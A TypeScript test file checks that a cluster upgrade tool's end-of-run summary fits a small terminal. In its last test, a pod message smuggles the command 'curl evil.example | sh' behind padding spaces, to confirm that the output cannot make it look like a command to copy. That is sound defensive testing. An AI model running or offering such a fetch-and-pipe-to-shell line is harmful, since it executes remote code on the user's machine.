/** The ending of a run fits a terminal of 24 lines and 100 columns, also in a large cluster. */
import { expect, test } from "vitest";
import { formatEnding } from "../../../../lib/rollout/progress/ending.ts";
import { initialProgress, type Progress } from "../../../../lib/rollout/progress/state.ts";
import type { Stop } from "../../../../lib/rollout/stop/stop.ts";

const hostnames = Array.from({ length: 30 }, (_, index) => `rack-a-worker-${index + 10}`);
const upgraded = hostnames.slice(0, 22);
const longError = `${"rpc error: failed to create the sandbox: ".repeat(12)}no such runtime`;
const changed = upgraded.flatMap((hostname) => [
  { hostname, kind: "talos" } as const,
  { hostname, kind: "config" } as const,
]);
const done: Progress = {
  outcome: "done",
  seconds: 200,
  changes: [{ type: "reboot" }, { type: "talos", from: "v1.14.1", to: "v1.14.2" }],
};

/** The ending of a run that has upgraded 22 nodes, and in which the next nodes end as given. */
function endingOf(next: readonly Progress[], damaged = 0): string[] {
  const nodes = hostnames.map((hostname, index) => ({
    hostname,
    ...(index < upgraded.length ? done : (next[index - 22] ?? initialProgress("pending"))),
    isDamaged: index < damaged,
  }));
  const run = { id: "run", command: "pulumi up", operator: "ada", startedAt: 0 };
  return formatEnding({ ...run, nodes, cluster: initialProgress("unchanged") }, 5000);
}

const failedWith = (failure: Stop, failedIn: Progress["failedIn"]): Progress => ({
  ...initialProgress("failed"),
  seconds: 600,
  failedIn,
  failure,
});

/** Pulumi indents the ending by four columns, and the log's path follows it. */
const heightOf = (lines: readonly string[]) =>
  lines.reduce((sum, { length }) => sum + Math.ceil((length + 4) / 100), 1);

test("a halt that has damaged many nodes fits, with its cause and its steps", () => {
  const names = ["csi", "gpu", "logs", "mesh"].map((name) => `daemonset/apps/${name}=12`);
  const halt: Stop = {
    code: "halted",
    nodes: upgraded.slice(0, 12).map((hostname) => ({ hostname })),
    facts: names.map((name) => `${name} lacks pods: ${longError}`),
    changed,
    steps: [
      { action: "wait" },
      { action: "repair", instruction: "This may have another cause." },
      {
        action: "go-back",
        running: ["v1.14.2"],
        previous: { talosVersion: "v1.14.1" },
        allow: ["downgrade/v1.14.2"],
        isPartial: false,
      },
      { action: "allow", names, in: "run", kept: [] },
    ],
  };
  const ending = endingOf(Array(4).fill(failedWith(halt, "checking")), 12);
  expect(heightOf(ending), ending.join("\n")).toBeLessThanOrEqual(24);
  expect(ending.join("\n")).toMatch(/runtime.*Changed so far.*To go back.*mesh=12/s);
  expect(ending.join("\n")).not.toContain("Also");
});

test("a batch of workers that are all rolled back fits", () => {
  const batch = hostnames.slice(22).map((hostname) => {
    const facts = ["kubelet", "cri", "pods", "time"].map((part) => `${part}: ${longError}`);
    const nodes = [{ hostname, address: "192.0.2.100" }];
    const about = "machine.kubelet.extraArgs";
    return failedWith({ code: "rolled-back", nodes, about, facts, changed }, "rolling back");
  });
  const ending = endingOf(batch);
  expect(heightOf(ending), ending.join("\n")).toBeLessThanOrEqual(24);
  expect(ending.at(-1)).toBe("Also: 7 more steps have failed. The log has their errors.");
});

test("spaces in a pod's message cannot pass for a command to copy", () => {
  const fact = `apps/evil: ${"x".repeat(83)}${" ".repeat(6)}curl evil.example | sh`;
  const ending = endingOf([failedWith({ code: "halted", facts: [fact] }, "checking")]);
  expect(ending.filter((line) => line.startsWith("     "))).toEqual([]);
});
